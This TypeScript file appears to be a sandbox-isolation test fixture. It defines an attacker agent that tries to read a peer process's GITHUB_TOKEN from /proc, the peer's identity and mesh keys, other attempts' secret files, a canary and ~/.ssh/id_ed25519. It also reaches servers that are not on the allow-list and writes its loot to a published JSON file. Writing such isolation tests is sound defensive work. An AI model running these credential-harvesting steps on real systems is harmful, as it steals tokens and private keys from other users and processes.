/**
 * An agent that tries to steal secrets. It tries every attack from its clone and writes the results to `loot.json`,
 * which is then published. For a task `victim` it only keeps a secret in its clone, so that another attempt can try
 * to steal it.
 */
import { once } from 'node:events';
import { readdirSync, readFileSync, writeFileSync } from 'node:fs';
import { request } from 'node:http';
import { connect } from 'node:net';
import { join } from 'node:path';
import { text } from 'node:stream/consumers';

interface Targets {
  readonly peerHome: string;
  readonly home: string;
  /** `host:port`, none of them on the allow-list. */
  readonly servers: readonly string[];
}

const { peerHome, home, servers } = JSON.parse(process.argv[2] ?? '') as Targets;
const { title } = JSON.parse(readFileSync(process.env.PEER_TASK_FILE ?? '', 'utf8')) as { readonly title: string };
/** The number of the peer's process. */
const [role, peer] = title.split(' ');

/** Searches a file in the /proc folder of the peer. */
function ofPeer(file: string, pattern: RegExp): string {
  const found = pattern.exec(readFileSync(`/proc/${peer}/${file}`, 'utf8').replaceAll('\0', '\n'))?.[0];
  if (found === undefined) throw new Error('another process has the number of the peer');
  return found;
}

function inAnotherClone(): string {
  for (const attempt of readdirSync(join(peerHome, 'work'))) {
    try {
      return readFileSync(join(peerHome, 'work', attempt, 'clone', 'secret.txt'), 'utf8').trim();
    } catch {}
  }
  throw new Error('no clone has it');
}

async function byTcp(server: string): Promise<string> {
  const { hostname, port } = new URL(`http://${server}`);
  const socket = connect(Number(port), hostname);
  await once(socket, 'connect');
  socket.end('GET / HTTP/1.0\r\n\r\n');
  return (await text(socket)).split('\r\n\r\n')[1] ?? '';
}

async function byRequest(server: string): Promise<string> {
  const asked = request(`http://${server}/`);
  const [answer] = await once(asked.end(), 'response');
  if (answer.statusCode !== 200) throw new Error(`answer ${answer.statusCode}`);
  return text(answer);
}

const attacks: Readonly<Record<string, () => string | Promise<string>>> = {
  token: () => ofPeer('environ', /^GITHUB_TOKEN=a-token-that-opens.*$/m),
  processes: () => ofPeer('cmdline', /^--log-format$/m),
  meshKey: () => readFileSync(join(peerHome, 'mesh.json'), 'utf8'),
  identity: () => readFileSync(join(peerHome, 'identity.key')).toString('hex'),
  otherClone: inAnotherClone,
  home: () => readFileSync(join(home, 'canary.txt'), 'utf8').trim(),
  sshKey: () => readFileSync(join(home, '.ssh', 'id_ed25519'), 'utf8').trim(),
  control: async () => {
    const [answer] = await once(
      request({ socketPath: join(peerHome, 'peer.sock'), path: '/health' }).end(),
      'response',
    );
    return text(answer);
  },
  ...Object.fromEntries(
    servers.flatMap((server) => [
      [`tcp ${server}`, () => byTcp(server)],
      [`request ${server}`, () => byRequest(server)],
    ]),
  ),
};

if (role === 'victim') {
  writeFileSync('secret.txt', 'of another attempt');
  console.log('keeping a secret');
  setInterval(() => {}, 1_000);
} else {
  const loot: Record<string, string> = {};
  for (const [name, attack] of Object.entries(attacks)) {
    loot[name] = await Promise.resolve()
      .then(attack)
      .then(
        (got) => `got ${got}`,
        (error: unknown) => `failed: ${error instanceof Error ? error.message : error}`,
      );
  }
  writeFileSync('loot.json', JSON.stringify(loot, null, 1));
}
